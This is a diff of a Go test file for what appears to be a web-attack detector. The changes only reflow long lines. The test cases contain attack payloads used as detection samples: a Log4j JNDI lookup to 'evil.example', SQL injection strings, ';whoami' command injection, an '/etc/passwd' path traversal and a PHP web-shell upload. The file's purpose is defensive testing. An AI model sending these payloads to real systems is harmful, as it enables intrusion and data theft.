@@ -72,14 +72,16 @@ func TestOutcomeComesFromTheResponse(t *testing.T) {
 		{"${jndi:ldap://evil.example/a}", 404, "", alert.OutcomeAttempt, alert.High},
 	} {
 		got := alertsOf(t, webtest.Request("query", c.value), webtest.Response(c.status, c.page))
-		if c.want == none && len(got) > 0 || c.want != none && (len(got) != 1 || got[0].Outcome != c.want || got[0].Level() != c.level) {
+		if c.want == none && len(got) > 0 ||
+			c.want != none && (len(got) != 1 || got[0].Outcome != c.want || got[0].Level() != c.level) {
 			t.Errorf("%s, %d: want %q at level %d, got %+v", c.value, c.status, c.want, c.level, got)
 		}
 	}
 }
 
 func TestAlertSaysWhoAndWhy(t *testing.T) {
-	got := alertsOf(t, webtest.Request("target", "/a?x=1&id=1%2527%2520or%25201=1--&b=2+or+2=2"), webtest.Response(200, "ok"))
+	got := alertsOf(t, webtest.Request("target", "/a?x=1&id=1%2527%2520or%25201=1--&b=2+or+2=2"),
+		webtest.Response(200, "ok"))
 	if len(got) != 1 {
 		t.Fatalf("want one alert for a request and class: %v", rules(got))
 	}
@@ -93,7 +95,8 @@ func TestAlertSaysWhoAndWhy(t *testing.T) {
 		"Payload: ' or 1=1--",
 		"Status 200, with no sign that it worked",
 	}
-	if !slices.Equal(a.Metadata["why"], want) || len(a.Metadata["why_zh"]) != 3 || a.Metadata["title_zh"][0] != "SQL 注入攻击" {
+	if !slices.Equal(a.Metadata["why"], want) || len(a.Metadata["why_zh"]) != 3 ||
+		a.Metadata["title_zh"][0] != "SQL 注入攻击" {
 		t.Errorf("%q", a.Metadata)
 	}
 }
@@ -104,7 +107,8 @@ func TestSecretsAreNotQuoted(t *testing.T) {
 		webtest.Request("json:password", "' or 'hunter2'='hunter2"),
 		webtest.Request("cookie", "' or 'hunter2'='hunter2"),
 		webtest.Request("form:user", "hunter2' or 1=1--"),
-		webtest.Request("header:Authorization", "Basic "+base64.StdEncoding.EncodeToString([]byte("admin' or 1=1-- :hunter2"))),
+		webtest.Request("header:Authorization",
+			"Basic "+base64.StdEncoding.EncodeToString([]byte("admin' or 1=1-- :hunter2"))),
 		webtest.Request("body:text/plain", "a ${jndi:ldap://e/a}&password=hunter2"),
 		webtest.Request("query", "1 or phone=13812345678"),
 	} {
@@ -112,7 +116,8 @@ func TestSecretsAreNotQuoted(t *testing.T) {
 		if len(got) == 0 {
 			t.Fatalf("no alert: %s", request)
 		}
-		if said := fmt.Sprint(got[0].Metadata); strings.Contains(said, "hunter2") || strings.Contains(said, "12345678") {
+		if said := fmt.Sprint(got[0].Metadata); strings.Contains(said, "hunter2") ||
+			strings.Contains(said, "12345678") {
 			t.Error(said)
 		}
 	}
@@ -130,9 +135,11 @@ func TestWaitingAlertIsRaisedWithoutAResponse(t *testing.T) {
 	for _, swap := range []bool{false, true} {
 		var got []*alert.Alert
 		e := engine.New(&engine.Ruleset{Detectors: []engine.Detector{New(nil)}})
-		p := pipeline.New(pipeline.Config{}, []pipeline.Inspector{e.NewWorker(func(a *alert.Alert) { got = append(got, a) })}, nil)
+		p := pipeline.New(pipeline.Config{},
+			[]pipeline.Inspector{e.NewWorker(func(a *alert.Alert) { got = append(got, a) })}, nil)
 		c := packettest.NewCapture()
-		webtest.Send(c.TCP(packettest.Client, packettest.Server).Handshake(), flow.ToServer, webtest.Request("query", ";whoami"))
+		webtest.Send(c.TCP(packettest.Client, packettest.Server).Handshake(), flow.ToServer,
+			webtest.Request("query", ";whoami"))
 		for i := range c.Frames {
 			p.Frame(&c.Frames[i])
 		}
@@ -179,8 +186,10 @@ func TestDelayShowsSuccess(t *testing.T) {
 
 func TestPipelinedRequestsKeepTheirResponses(t *testing.T) {
 	attack := webtest.Request("query", "../../etc/passwd")
-	got := alertsOf(t, attack+webtest.Request("query", "fine")+attack, webtest.Response(403, "")+webtest.Response(200, "")+webtest.Response(200, "root:x:0:0:"))
-	if len(got) != 2 || got[0].Outcome != alert.OutcomeFailed || got[1].Outcome != alert.OutcomeSucceeded || got[1].TxID != 2 {
+	got := alertsOf(t, attack+webtest.Request("query", "fine")+attack,
+		webtest.Response(403, "")+webtest.Response(200, "")+webtest.Response(200, "root:x:0:0:"))
+	if len(got) != 2 || got[0].Outcome != alert.OutcomeFailed || got[1].Outcome != alert.OutcomeSucceeded ||
+		got[1].TxID != 2 {
 		t.Errorf("%+v", got)
 	}
 }
@@ -230,12 +239,19 @@ func TestHTTP2(t *testing.T) {
 		}
 		f := http2.NewFramer(&out, nil)
 		check(t, f.WriteSettings())
-		check(t, f.WriteHeaders(http2.HeadersFrameParam{StreamID: 1, BlockFragment: block.Bytes(), EndHeaders: true, EndStream: true}))
+		check(t, f.WriteHeaders(http2.HeadersFrameParam{
+			StreamID:      1,
+			BlockFragment: block.Bytes(),
+			EndHeaders:    true,
+			EndStream:     true,
+		}))
 		check(t, f.WriteWindowUpdate(1, 100))
 		return out.String()
 	}
 	got := alertsOf(t,
-		side(http2.ClientPreface, ":method", "GET", ":scheme", "http", ":authority", "a.example", ":path", "/?id=1+or+1=1"), side("", ":status", "403"))
+		side(http2.ClientPreface, ":method", "GET", ":scheme", "http", ":authority", "a.example", ":path",
+			"/?id=1+or+1=1"),
+		side("", ":status", "403"))
 	if len(got) != 1 || got[0].AppProto != "http2" || got[0].Outcome != alert.OutcomeFailed {
 		t.Errorf("%+v", got)
 	}
@@ -259,7 +275,8 @@ func TestWholeRequests(t *testing.T) {
 		webtest.Request("form",
 			base64.StdEncoding.EncodeToString(zipped.Bytes())): "web-deserialization",
 		webtest.Request("body:multipart/form-data; boundary=b",
-			part("a.jpg", strings.Repeat("\x00", 150<<10))+part("b.php", "<?php echo 1;")+"--b--\r\n"): "web-shell-upload",
+			part("a.jpg", strings.Repeat("\x00", 150<<10))+part("b.php", "<?php echo 1;")+
+				"--b--\r\n"): "web-shell-upload",
 		// in GBK, | is half a letter
 		webtest.Request("target", "/?q=%b1%7cid"): "",
 	} {
@@ -276,9 +293,12 @@ func TestRealCaptures(t *testing.T) {
 		t.Skip("the labelled captures are not here: ", err)
 	}
 	want := map[string]string{
-		"malcolm-cve-2021-44228-log4j-user_agent.pcap": "web-jndi-injection", "malcolm-cve-2021-44228-log4j-webapp.pcap": "web-jndi-injection",
-		"malcolm-CVE-2021-41773-apache_exploit_success.pcap": "web-path-traversal", "malcolm-zeek-httpattacks-http.pcap": "web-request-smuggling",
-		"ndpi-WebattackSQLinj.pcap": "web-sql-injection", "zeek-http-cooper-grill-dvwa.pcapng": "web-sql-injection",
+		"malcolm-cve-2021-44228-log4j-user_agent.pcap":       "web-jndi-injection",
+		"malcolm-cve-2021-44228-log4j-webapp.pcap":           "web-jndi-injection",
+		"malcolm-CVE-2021-41773-apache_exploit_success.pcap": "web-path-traversal",
+		"malcolm-zeek-httpattacks-http.pcap":                 "web-request-smuggling",
+		"ndpi-WebattackSQLinj.pcap":                          "web-sql-injection",
+		"zeek-http-cooper-grill-dvwa.pcapng":                 "web-sql-injection",
 	}
 	for line := range strings.Lines(string(labels)) {
 		label, name, _ := strings.Cut(strings.TrimSpace(line), "\t")
